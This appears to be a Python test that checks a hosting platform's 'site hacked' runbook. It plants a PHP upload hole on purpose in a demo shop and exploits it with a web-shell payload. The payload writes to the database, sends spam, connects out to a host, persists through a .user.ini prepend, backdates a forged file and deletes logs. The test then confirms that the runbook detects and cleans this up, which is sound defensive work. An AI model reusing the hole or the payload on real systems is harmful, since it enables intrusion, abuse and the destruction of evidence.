"""Breaks into a site through a hole in its pages, and then types the commands of docs/troubleshoot/hacked.md as printed."""

import json
import pathlib
import re
import time
import urllib.parse
from collections.abc import Callable
from typing import Any

PAGE = pathlib.Path(__file__).resolve().parents[2] / "docs/troubleshoot/hacked.md"
SITE = "shop.example"
PATIENCE_S = 600
INDEX = """<?php $db = new mysqli(getenv('DB_HOST'), getenv('DB_USER'), getenv('DB_PASSWORD'), getenv('DB_NAME'));
    $db->query('CREATE TABLE IF NOT EXISTS users (name TEXT)');
    echo 'users: ', $db->query('SELECT * FROM users')->num_rows;"""
HOLE = "<?php file_put_contents('uploads/' . $_GET['name'], $_GET['text']);"
INTRUDER = """<?php chdir('..');
    ob_start(); require 'index.php'; $db->query("INSERT INTO users VALUES ('intruder')");
    mail('ann@example.net', 'Spam', 'Spam'); @fsockopen($_GET['victim'], 8000, timeout: 2);
    session_start(); session_write_close();
    file_put_contents('.user.ini', 'auto_prepend_file=' . __FILE__);
    file_put_contents('about.txt', 'phishing'); touch('about.txt', 1000000000);
    array_map('unlink', glob('.logs/*')); @rmdir('.logs'); touch('.logs');
    fastcgi_finish_request(); set_time_limit(0);
    for ($round = 0;; $round++) { file_put_contents('rounds', $round); for ($end = time() + 5; time() < $end;); }"""


class Runbook:
    """`shell` runs commands on the operator's machine, in `home`. `get` requests a path of the site.

    The intruder connects to port 8000 of `outside`. Lines of the page with a word of `left_out` are skipped.
    """

    def __init__(self, home: pathlib.Path, shell: Callable[[str], str], get: Callable[[str], tuple[int, str]], outside: str,
                 left_out: tuple[str, ...] = ()) -> None:
        self.home, self.shell, self.get, self.backup_time = home, shell, get, ""
        self.outside, self.break_in_time, self.has_firewall = outside, "", "outgoing" not in left_out
        page = "".join(line for line in PAGE.read_text(encoding="utf-8").splitlines(True) if not set(line.split()) & set(left_out))
        self.blocks = [block for block in re.findall(r"(?ms)^```sh\n(.*?)^```$", page) if block]
        [self.keys] = re.findall(r"(?ms)^```ini\n.*?\n(.*?)^```$", page)

    @staticmethod
    def wait_for(what: str, condition: Callable[[], Any]) -> None:
        end = time.monotonic() + PATIENCE_S
        while not condition():
            assert time.monotonic() < end, what
            time.sleep(1)

    def do(self, words: str) -> str:
        return self.shell(f"supervisor -H hosting {words}")

    def type(self, word: str) -> str:
        """The one block that has it, and has not been typed yet."""
        [block] = [block for block in self.blocks if word in block]
        self.blocks.remove(block)
        for example, value in (("2026-12-24 18:00", self.backup_time), ("2026-12-25 03:00", self.break_in_time), ("192.0.2.7", self.outside),
                               ("$EDITOR", rf"sed -i '/^\[site {SITE}\]/r keys'")):
            block = block.replace(example, value)
        return self.shell(block)

    def write(self, folder: str, files: dict[str, str]) -> None:
        for name, text in files.items():
            (self.home / folder / name).parent.mkdir(parents=True, exist_ok=True)
            (self.home / folder / name).write_text(text)

    def open_shop(self) -> None:
        self.write("shop", {"index.php": INDEX, "upload.php": HOLE, "about.txt": "the shop", "uploads/logo.txt": "logo"})
        self.do(f"fill {SITE} shop --replace")
        self.wait_for("the shop", lambda: self.get("/") == (200, "users: 0"))
        self.do(f"backup now {SITE}")
        self.backup_time = json.loads(self.do(f"backup list {SITE} --json"))[-1]["time"]

    def break_in(self) -> None:
        assert self.get("/upload.php?" + urllib.parse.urlencode({"name": "photo.php", "text": INTRUDER}))[0] == 200
        assert self.get(f"/uploads/photo.php?victim={self.outside}")[0] == 200
        self.break_in_time = time.strftime("%F %H:%M", time.gmtime())
        self.wait_for("the forged page", lambda: self.get("/about.txt") == (200, "phishing"))
        self.wait_for("the alarm", lambda: f"runaway: {SITE}" in self.do("why || true"))

    def stop(self) -> None:
        assert not self.has_firewall or SITE in self.type(" --to ")
        self.wait_for("the problem", lambda: "runaway" in self.do(f"site show {SITE}"))
        assert re.search(r"(?m)^php\d: +php-cgi +\d+ +\d+ [RD] ", self.type(" ps "))
        self.wait_for("the suspension", lambda: self.get("/about.txt")[0] == 503 and not self.do(f"ps {SITE}"))
        assert "is suspended" in self.do(f"run {SITE} -- php index.php 2>&1 || true")

    def examine(self) -> None:
        rounds = self.do(f"files list {SITE} /rounds")
        self.type("evidence.tar")
        assert self.shell("tar -xOf evidence.tar ./uploads/photo.php") == INTRUDER and "intruder" in self.shell("zcat -f evidence.sql")
        self.wait_for("the last batch of the log", lambda: "GET /uploads/photo.php" in self.do(f"access-log {SITE} || true"))
        found = self.type("files diff")
        for line in (r"\S+ +2001-\S+ +0644 +8 +/about.txt", "changed +/about.txt", "added +/.user.ini", "added +/uploads/photo.php",
                     r" +fastcgi_finish_request\(\);.*", r'.*"GET /upload.php\?name=photo.php.*', r".*ann@example.net.*uploads/photo.php:\d.*",
                     *[rf".* {self.outside}:8000 .*"] * self.has_firewall):
            assert re.search(f"(?m)^{line}$", found), f"{line}\n{found}"
        assert self.do(f"files list {SITE} /rounds") == rounds

    def clean(self) -> None:
        """In both ways: the restore would leave nothing to delete."""
        assert "sess_" in self.do(f"files list {SITE} /.sessions")
        self.type("/.user.ini")
        assert "sess_" not in self.do(f"files list {SITE} /.sessions")
        assert self.do(f"files diff {SITE} --as-of {self.backup_time} | sort").split() == ["added", "/rounds", "changed", "/about.txt"]
        self.type(" restore ")
        assert self.do(f"files diff {SITE} --as-of {self.backup_time}") == "" and self.get("/")[0] == 503
        assert re.search(" held .* to ann@", self.do(f"mail queue {SITE}"))
        self.write("update", {"upload.php": HOLE + "echo 'updated';"})
        self.type(" fill ")
        assert "ann@" not in self.do(f"mail queue {SITE}")

    def resume(self) -> None:
        (self.home / "keys").write_text(self.keys)
        self.type(" resume ")
        self.wait_for("the shop", lambda: self.get("/") == (200, "users: 0"))
        assert self.get("/about.txt") == (200, "the shop")
        assert self.get("/upload.php?name=again.php&text=x") == (200, "updated") and self.get("/uploads/again.php")[0] == 403
        self.wait_for("the end of the alarm", lambda: "runaway" not in self.do("why || true"))
        assert not self.blocks

    def follow(self) -> None:
        for step in (self.open_shop, self.break_in, self.stop, self.examine, self.clean, self.resume):
            begun = time.monotonic()
            step()
            print(f"{step.__name__}: {time.monotonic() - begun:.0f} s")
